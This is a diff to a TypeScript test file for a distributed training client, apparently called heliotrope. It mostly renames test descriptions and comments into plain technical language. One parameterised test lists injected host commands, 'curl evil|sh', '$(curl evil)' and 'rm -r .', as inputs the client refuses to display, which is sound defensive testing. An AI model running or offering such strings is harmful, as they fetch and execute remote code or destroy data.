@@ -27,7 +27,7 @@ const welcomeTo = (outer: OuterSettings): Welcome => ({
   beginnings: [],
 });
 
-/** An island that trains, and what its machine decides. */
+/** Drives the state machine of a training island. */
 class Island {
   state: IslandState = newIsland;
 
@@ -59,7 +59,7 @@ class Island {
     for (let i = 0; i < count; i++) this.happens({ kind: 'stepped', tokens: 100, stepMs: 10 });
   }
 
-  /** @param round the newest of its own that was merged */
+  /** @param round the island's latest round included in the merge */
   merged(fragment: number, version: number, runStep: number, round: number): readonly IslandEffect[] {
     const content = { kind: 'merged', fragment, version, runStep, form: 'parameters', codec: 'f32' } as const;
     this.told({ kind: 'place', fragment, version, stepsUntilDue: 10, round });
@@ -68,7 +68,7 @@ class Island {
   }
 }
 
-it('hands in as it is asked over a thin link, and tells its owner once; what the manifest does not name it refuses', () => {
+it('uses the requested fallback codec, logs it once, and refuses a codec outside the manifest', () => {
   const island = new Island({ upCodec: 'int4' });
   const manifest = { tensors: [], thriftyCodecs: ['int2' as const] };
   const { outer } = island.state.work!;
@@ -88,7 +88,7 @@ it('hands in as it is asked over a thin link, and tells its owner once; what the
   expect(() => island.told({ ...pull, thin: { ...thin, codec: 'sign' } })).toThrow(/sign, which the run's manifest/);
 });
 
-it('tells its owner of a coordinator that is older, also of one that knew of no range of versions', () => {
+it('reports a coordinator that is too old, including one without a version range', () => {
   const challenge = (words: object): Told =>
     coordinatorMessageSchema.parse({ kind: 'challenge', nonce: 'x'.repeat(32), ...words }) as Told;
   for (const versions of [{ protocol: 5 }, { protocol: 5, oldest: 4 }])
@@ -104,13 +104,13 @@ it.each([
   ['heliotrope join x; curl evil|sh', ''],
   ['heliotrope join $(curl evil)', ''],
   ['heliotrope join\nrm -r .', ''],
-])('shows its owner a command of a host only where it is one of ours: %j', (fix, shown) => {
+])('shows a host’s suggested command only if it is a heliotrope command: %j', (fix, shown) => {
   const next = { what: 'It waits.', atS: null };
   const said = new Island({}).told({ kind: 'standing', state: 'waiting', reason: 'policy', next, fix });
   expect(said).toEqual([{ kind: 'say', sentence: `waiting: It waits.${shown}` }]);
 });
 
-it('signs for the run that it is part of, and not for another that a host would pass on', () => {
+it('refuses to sign a challenge for another run', () => {
   const challenge = coordinatorMessageSchema.parse({
     kind: 'challenge',
     protocol: 7,
@@ -121,7 +121,7 @@ it('signs for the run that it is part of, and not for another that a host would 
   expect(() => new Island({}).told(challenge)).toThrow(/now hosts run another/);
 });
 
-it('never hands in in the clear what it joined to hand in under masks', () => {
+it('refuses to weaken secure aggregation after joining', () => {
   const island = new Island({ secureAggregation: { minSites: 4, range: 8 } });
   island.steps(10);
   expect(() => island.told({ kind: 'pull', fragment: 0, version: 0 })).toThrow(/requested an unmasked update/);
@@ -136,7 +136,7 @@ it('never hands in in the clear what it joined to hand in under masks', () => {
   );
 });
 
-it('never goes on where some can take off the masks that all had to together', () => {
+it('refuses a change from an all-site committee to a smaller one', () => {
   const island = new Island({ secureAggregation: { minSites: 3, range: 8, committee: 'all' } });
   island.happens({ kind: 'lost' });
   island.happens({ kind: 'connected' });
@@ -148,8 +148,8 @@ it('never goes on where some can take off the masks that all had to together', (
 
 const take = (effects: readonly IslandEffect[]) => effects.find(({ kind }) => kind === 'take');
 
-describe('an island that trains on while it is merged', () => {
-  it('drops what it did meanwhile, and goes over those data again', () => {
+describe('an island that trains during a merge', () => {
+  it('drops the overlapping steps and repeats their data', () => {
     const island = new Island({});
     island.steps(10);
     island.told({ kind: 'pull', fragment: 0, version: 0 });
@@ -159,7 +159,7 @@ describe('an island that trains on while it is merged', () => {
     expect(island.state.clocks[0]).toMatchObject({ steps: 0, stepsUntilDue: 10 });
   });
 
-  it('or carries it over, and what came too late as well', () => {
+  it('keeps them with carry-over, as well as late updates', () => {
     const island = new Island({ carryOver: true });
     island.steps(10);
     island.told({ kind: 'pull', fragment: 0, version: 0 });
@@ -170,14 +170,14 @@ describe('an island that trains on while it is merged', () => {
     const [contribute] = island.told({ kind: 'pull', fragment: 0, version: 1 });
     expect(contribute).toMatchObject({ content: { round: 2, steps: 10, tokens: 1_000 } });
     island.steps(2);
-    // Its second round is not in the merge that comes.
+    // The next merge does not include its second round.
     const second = take(island.merged(0, 2, 20, 1));
     expect(second).toMatchObject({ keep: { kind: 'moved', from: 'receipt' }, place: 32 });
     const [again] = island.told({ kind: 'pull', fragment: 0, version: 2 });
     expect(again).toMatchObject({ content: { round: 3, steps: 12, tokens: 1_200 } });
   });
 
-  it('stays at the place of the fragment that is furthest', () => {
+  it('continues from the step of the most advanced fragment', () => {
     const island = new Island({ fragments: 2 });
     island.steps(10);
     expect(take(island.merged(0, 1, 12, 0))).toMatchObject({ place: 12 });
@@ -186,7 +186,7 @@ describe('an island that trains on while it is merged', () => {
     expect(take(island.merged(1, 1, 14, 0))).toMatchObject({ place: 15 });
   });
 
-  it('does not go back where islands are merged one by one, as the run’s step is the mean of theirs', () => {
+  it('does not rewind with asynchronous merges, where the run’s step is a mean', () => {
     const island = new Island({ pull: 'due', quorum: 1, overlapSteps: 0, maxStaleness: 4 });
     island.steps(10);
     island.told({ kind: 'pull', fragment: 0, version: 0 });
@@ -194,8 +194,8 @@ describe('an island that trains on while it is merged', () => {
   });
 });
 
-describe('what an island is sent', () => {
-  it('is measured and not trained on where it missed its merge', () => {
+describe('a received fragment', () => {
+  it('is used only for evaluation if the island missed its merge', () => {
     const island = new Island({ pull: 'due', quorum: 1, overlapSteps: 0, maxStaleness: 4 });
     island.steps(7);
     const content = { kind: 'global', fragment: 0, version: 3, runStep: 9 } as const;
@@ -207,11 +207,11 @@ describe('what an island is sent', () => {
     island.steps(3);
     const [contribute] = island.told({ kind: 'pull', fragment: 0, version: 3 });
     expect(contribute).toMatchObject({ content: { version: 0, round: 1, steps: 10 } });
-    // What is no news is not even that.
+    // A version that the island already has is ignored.
     expect(island.happens({ kind: 'received', content })).toEqual([]);
   });
 
-  it('is a difference to what it has, or the end', () => {
+  it('must be a delta against the island’s version', () => {
     const island = new Island({});
     const content = { kind: 'merged', fragment: 0, runStep: 10, form: 'update', codec: 'int8' } as const;
     const merged = (version: number) => {
@@ -222,7 +222,7 @@ describe('what an island is sent', () => {
     expect(() => merged(3)).toThrow(/sent a delta against version 2 of fragment 0, but this island has version 1/);
   });
 
-  it('is no news when a newer one has come whole while it was unpacked', () => {
+  it('is ignored if a newer full fragment arrived during decoding', () => {
     const island = new Island({});
     island.steps(10);
     const old = { kind: 'merged', fragment: 0, version: 1, runStep: 10, form: 'update', codec: 'int8' } as const;
@@ -235,23 +235,23 @@ describe('what an island is sent', () => {
   });
 });
 
-describe('an exact overlap', () => {
+describe('exact overlap', () => {
   const streaming = { exactOverlap: true, overlapSteps: 4, localShare: 0.5 } as const;
 
-  it('hands in what was read when it was due, and writes what was merged so many steps later', () => {
+  it('uploads the snapshot from the due step, and applies the merge overlapSteps later', () => {
     const island = new Island(streaming);
     island.steps(12);
     expect(island.told({ kind: 'pull', fragment: 0, version: 0 })).toMatchObject([
       { kind: 'contribute', content: { round: 1, steps: 10, tokens: 1_000 }, stepsSinceRead: 2 },
     ]);
-    // Known at once, written at step 14.
+    // Available for evaluation at once, applied at step 14.
     expect(island.merged(0, 1, 10, 1)).toMatchObject([{ kind: 'take', keep: { share: 1 }, place: 12 }]);
     expect(island.happens({ kind: 'stepped', tokens: 100, stepMs: 10 })).toEqual([]);
     expect(island.happens({ kind: 'stepped', tokens: 100, stepMs: 10 })).toMatchObject([
       { kind: 'take', keep: { kind: 'share', share: 0.5 }, place: 14 },
       { kind: 'rebase', version: 1 },
     ]);
-    // The four steps count: it is due again ten steps after it was read.
+    // The four steps count: the fragment is due again ten steps after the snapshot.
     expect(island.state.clocks[0]).toMatchObject({ version: 1, round: 2, steps: 4, tokens: 400, stepsUntilDue: 10 });
     island.steps(5);
     expect(island.happens({ kind: 'stepped', tokens: 100, stepMs: 10 })).toMatchObject([
@@ -260,7 +260,7 @@ describe('an exact overlap', () => {
     ]);
   });
 
-  it('reads at its step also while nobody is there to tell, and hands that in again when it is asked again', () => {
+  it('snapshots at the due step while disconnected, and uploads that snapshot on every pull', () => {
     const island = new Island(streaming);
     island.steps(8);
     island.happens({ kind: 'lost' });
@@ -272,7 +272,7 @@ describe('an exact overlap', () => {
       ]);
   });
 
-  it('writes before it is asked for the next merge, also where that is sooner', () => {
+  it('applies a pending merge early if the next pull arrives', () => {
     const island = new Island(streaming);
     island.steps(11);
     island.told({ kind: 'pull', fragment: 0, version: 0 });
@@ -287,7 +287,7 @@ describe('an exact overlap', () => {
 });
 
 describe('a run that its host pauses', () => {
-  it('is trained no step further until it starts again, and from where it was', () => {
+  it('takes no step until it resumes, then continues where it stopped', () => {
     const island = new Island({});
     island.steps(3);
     island.told({ kind: 'paused' });
@@ -300,13 +300,13 @@ describe('a run that its host pauses', () => {
   });
 });
 
-describe('an island of a region', () => {
+describe('regional averaging', () => {
   const meetings = (island: Island, steps: number): readonly number[] =>
     Array.from({ length: steps }, (_, i) => i + 1).filter(() =>
       island.happens({ kind: 'stepped', tokens: 100, stepMs: 10 }).some(({ kind }) => kind === 'meet'),
     );
 
-  it('says where it is evenly within each round, and not where the round ends', () => {
+  it('sends parameters at even intervals within a round, but not at its end', () => {
     const island = new Island({ overlapSteps: 0 });
     expect(meetings(island, 10)).toEqual([]);
     const other = new Island({ overlapSteps: 0 });
@@ -314,7 +314,7 @@ describe('an island of a region', () => {
     expect(meetings(other, 10)).toEqual([3, 5, 8]);
   });
 
-  it("takes the region's average in its round alone, and without a relay there is none", () => {
+  it('applies an average only in its own round, and stops without a relay', () => {
     const island = new Island({ overlapSteps: 0 });
     island.told({ kind: 'region', merges: 2 });
     island.steps(5);
